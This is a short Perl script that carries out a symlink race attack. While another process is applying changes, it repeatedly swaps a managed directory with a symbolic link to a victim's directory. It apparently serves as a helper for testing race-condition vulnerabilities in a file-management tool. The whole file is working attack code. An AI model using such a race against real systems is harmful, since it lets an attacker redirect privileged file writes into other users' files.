# Runs during an apply. Repeatedly swaps the directory of the managed files with a link to the victim's directory.
# Usage: perl swap-parent.pl DIRECTORY VICTIM STOP. Runs until the file STOP exists.
use strict;
my ($directory, $victim, $stop) = @ARGV;
$victim =~ s{/[^/]*$}{};
until (-e $stop) {
  for (1 .. 50) {
    rename $directory, "$directory.away" and symlink $victim, $directory;
    select undef, undef, undef, 0.002;
    unlink $directory if -l $directory;
    rename "$directory.away", $directory unless -e $directory;
    select undef, undef, undef, 0.002;
  }
}
